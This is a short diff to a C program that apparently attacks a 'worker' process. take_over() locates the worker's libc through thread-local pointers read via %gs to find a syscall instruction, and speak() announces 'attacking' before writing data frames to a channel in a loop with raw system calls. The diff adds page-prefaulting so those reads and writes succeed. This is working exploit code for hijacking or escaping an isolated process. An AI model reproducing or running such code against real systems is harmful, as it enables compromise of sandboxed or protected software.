@@ -38,6 +38,11 @@ static long raw(long number, long a, long b, long c, long d, long e, long f) {
     return number;
 }
 
+/* The kernel cannot read a page of a file that the worker has yet to load. */
+static void load(const volatile char *start, const char *end) {
+    for (start -= (long)start % PAGE; start < end; start += PAGE) (void)*start;
+}
+
 static void say(const char *line) {
     puts(line);
     fflush(stdout);
@@ -47,6 +52,8 @@ static void say(const char *line) {
 /* Finds the worker's libc, and an instruction in it that makes a system call. The worker's own image
  * is no way in, since its linker may leave unmapped pages between its segments. */
 static void take_over(void) {
+    extern char __executable_start[], __init_array_start[];
+    load(__executable_start, __init_array_start);
     char ****thread;
     asm("mov %%gs:16, %0" : "=r"(thread));
     /* The runner's table of thread-locals; the second module's; and their first, which points into libc. */
@@ -195,9 +202,11 @@ static void speak(void) {
     struct timespec pause = {0, 1000000};
     say("attacking");
     for (long times = atol(args[0]); times > 0; times--)
-        for (long at = 0, wrote; at < len; at += wrote > 0 ? wrote : 0)
+        for (long at = 0, wrote; at < len; at += wrote > 0 ? wrote : 0) {
+            load(frames + at, frames + (len - at < 1 << 20 ? len : at + (1 << 20)));
             if ((wrote = RAW(SYS_write, CHANNEL, frames + at, len - at)) < 0)
                 RAW(SYS_clock_nanosleep, CLOCK_MONOTONIC, 0, &pause);
+        }
     say("spoken");
     for (;;) sleep(1000);
 }
